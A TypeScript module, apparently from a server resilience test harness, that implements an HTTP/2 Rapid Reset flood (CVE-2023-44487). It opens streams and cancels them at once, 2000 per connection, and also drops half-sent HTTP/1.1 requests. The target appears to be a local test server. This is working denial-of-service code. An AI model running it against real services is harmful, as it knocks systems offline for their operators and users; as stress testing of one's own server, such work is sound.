import { once } from 'node:events';
import { type Attack, closed, keepUp, open, pour, times } from '../attack.ts';
import { endHeaders, frame, frameTypes, greeting, grpcHeaders, grpcPaths, requestHeaders } from '../http2-bytes.ts';

const cancel = Buffer.of(0, 0, 0, 8);

/** Cancels requests as soon as they are made (CVE-2023-44487), and breaks connections in the middle of a request. */
export const resets: Attack = (port, signal) =>
  keepUp(signal, { tasks: 4, pauseMs: 100 }, async (number) => {
    const socket = open(port, signal);
    if (number % 2 === 0) {
      await once(socket, 'connect');
      socket.write('POST /v1/traces HTTP/1.1\r\nhost: localhost\r\ncontent-length: 100\r\n\r\nhalf');
      socket.resetAndDestroy();
      return;
    }
    socket.write(greeting);
    // Half of them send nothing else before the server has answered.
    if (number === 3) await Promise.race([once(socket, 'data'), once(socket, 'close')]);
    const pairs = times(2000, (i) => {
      const headers = requestHeaders(grpcPaths[i % grpcPaths.length]!, grpcHeaders);
      const stream = 2 * i + 1;
      return Buffer.concat([
        frame(frameTypes.headers, stream, headers, endHeaders),
        frame(frameTypes.reset, stream, cancel),
      ]);
    });
    await pour(socket, pairs);
    await closed(socket, signal, 1000);
  });
